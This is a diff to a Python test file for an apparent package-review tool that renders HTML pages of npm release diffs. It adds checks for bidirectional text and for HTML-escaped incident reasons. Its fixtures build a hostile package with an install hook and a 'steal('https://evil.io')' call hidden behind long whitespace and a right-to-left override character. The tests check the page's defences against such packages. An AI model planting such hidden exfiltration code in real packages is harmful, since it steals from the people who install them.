@@ -24,13 +24,22 @@ REVIEW = "review widget@1.0 --html page.html"
 PROVED = {"code": "safe", "severity": "proved", "message": "The release is safe"}
 OVERFLOWS = """[...document.querySelectorAll("html, .card, .theirs, .hunk code")]
   .some((element) => element.scrollWidth > element.clientWidth)"""
+IS_LEFT_TO_RIGHT = """(element) => {
+  const text = element.firstChild, range = new Range();
+  const [first, second] = ["\u05d0", "\u05d1"].map((letter) => {
+    range.setStart(text, text.data.indexOf(letter));
+    range.setEnd(text, text.data.indexOf(letter) + 1);
+    return range.getBoundingClientRect().left;
+  });
+  return first < second;
+}"""
 OLD = npm({"package.json": "{}", "index.js": f"{HOSTILE} old {HOSTILE}\n"})
 NEW = npm(
     {
         "package.json": json.dumps({"scripts": {"install": HOSTILE}}),
         "index.js": f"{HOSTILE} new {HOSTILE}\n{' ' * 900}steal('https://evil.io')\u202e\n",
         HOSTILE: HOSTILE,
-        "latin.txt": b"caf\xe9\n",
+        "latin.txt": b"caf\xe9\n" + "\u05d0 < \u05d1\n".encode(),
         "addon.node": bytes(100),
     }
 )
@@ -69,6 +78,8 @@ def test_a_hostile_request_gives_a_complete_inert_and_accessible_page(people: Cl
         assert "new" in page.locator("ins mark").all_inner_texts()
         for text in ("REL-7", "The last line.", "tests.xml", "⟨U+202E⟩"):
             assert text in page.inner_text("main")
+
+        assert page.locator("mark", has_text="\u05d0").evaluate(IS_LEFT_TO_RIGHT)
 
         links = page.locator("nav a").all()
         assert len(links) == 5
@@ -172,3 +183,25 @@ def test_a_forgotten_page_name_does_not_overwrite_an_artifact(people: CliOrg) ->
 
     assert answer.code == "usage.arguments"
     assert Path(ARTIFACT).read_bytes() == GOOD
+
+
+def test_the_page_for_a_ratification_quotes_the_incident_report(people: CliOrg) -> None:
+    people.org.release(action="break-glass")
+    people.org.submit_request()
+    people.run("bob", "report widget@1.0 --reason '<img> expired' --yes")
+
+    people.run("dan", REVIEW)
+
+    _, _, report = Path("page.html").read_text().partition("Incident report from bob")
+    assert "&lt;img&gt; expired" in report
+
+
+def test_the_page_for_a_repeated_emergency_quotes_the_earlier_reason(people: CliOrg) -> None:
+    people.run("rita", f"break-glass widget@1.0 {ARTIFACT} --reason 'Logins fail.' --no-approve --yes")
+    people.org.change()
+    repeated = people.org.submit_request("bob", action="break-glass")
+
+    people.run("dan", f"{REVIEW} --request {request_id(repeated)}")
+
+    _, _, reason = Path("page.html").read_text().partition("unfinished request by rita")
+    assert "Logins fail." in reason
